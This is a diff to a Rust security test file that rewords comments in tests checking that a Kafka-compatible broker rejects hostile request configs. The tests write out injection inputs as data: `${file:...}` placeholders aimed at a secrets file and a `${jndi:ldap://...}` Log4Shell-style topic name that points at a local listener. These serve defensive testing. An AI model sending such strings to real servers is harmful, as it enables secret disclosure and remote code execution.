@@ -1,7 +1,9 @@
-//! Settings that come with a request and would read files, ask the environment, call somebody or run his code.
+//! Configs in requests that would read files or environment variables, contact another server, or run the sender's
+//! code.
 //!
-//! Kafka has had them all: variables of `config.providers` (CVE-2024-31141), login modules that fetch classes (CVE-2023-25194, CVE-2025-27818,
-//! CVE-2025-27819), addresses of identity providers (CVE-2025-27817), names that its log looked up (CVE-2021-44228).
+//! Kafka has had each of these vulnerabilities: variables of `config.providers` (CVE-2024-31141), login modules that
+//! fetch classes (CVE-2023-25194, CVE-2025-27818, CVE-2025-27819), addresses of identity providers (CVE-2025-27817),
+//! and lookups in log messages (CVE-2021-44228).
 
 use std::time::Duration;
 
@@ -16,13 +18,13 @@ use crate::hostile::stage::{Row, SECRET, Stage, code, row};
 
 const BROKERS: i8 = 4;
 const NODE: &str = "1";
-/// Any text will do for it, and it changes nothing here.
+/// This key accepts any text, and has no effect here.
 const TEXT: &str = "ssl.secure.random.implementation";
 const LOGIN: &str = "listener.name.sasl_plaintext.plain.sasl.jaas.config";
 
 pub const ROWS: &[Row] = &[
     row!("a number that stands in a file of the node", "INVALID_REQUEST", async |it: &Stage| {
-        // Looked up, it would be a good one.
+        // The value would be valid if the placeholder were resolved.
         set(it, "log.cleaner.threads", &format!("${{file:{}:threads}}", it.secrets())).await
     }),
     row!(
@@ -102,7 +104,7 @@ pub const ROWS: &[Row] = &[
         let name = format!("${{jndi:ldap://{}/x}}", called.local_addr().expect("it has an address"));
         let topic = Topic { name: Some(name.as_str().into()), ..Default::default() };
         let request = MetadataRequest { topics: Some(vec![topic]), ..Default::default() };
-        // What is denied is worth a line.
+        // A denial is logged.
         let answer = it.connect_sasl().await.authenticated("alice").await.ask(9, &request).await;
         it.logs(&name).await;
         let logged = match tokio::time::timeout(Duration::ZERO, called.accept()).await {
@@ -113,14 +115,14 @@ pub const ROWS: &[Row] = &[
     }),
 ];
 
-/// What all of these are, or each kind of them.
+/// The distinct results, as one text.
 fn all(mut seen: Vec<String>) -> String {
     seen.sort_unstable();
     seen.dedup();
     seen.join(", ")
 }
 
-/// Sets a text, and looks at it.
+/// Sets a text value, and reads it back.
 async fn text(it: &Stage, value: &str) -> String {
     let seen = set(it, TEXT, value).await;
     let resource = asked::Resource {
@@ -135,7 +137,7 @@ async fn text(it: &Stage, value: &str) -> String {
     format!("{seen}, shown {}", if shown == Some(value) { "as it was sent" } else { "changed" })
 }
 
-/// Sets a key of the node in both ways that there are. No answer may show what stands in a file.
+/// Sets a broker config with both APIs. No response may reveal a file's content.
 async fn set(it: &Stage, name: &str, value: &str) -> String {
     let mut client = it.connect().await;
     let config = single::Config { name: name.into(), value: Some(value.into()), ..Default::default() };
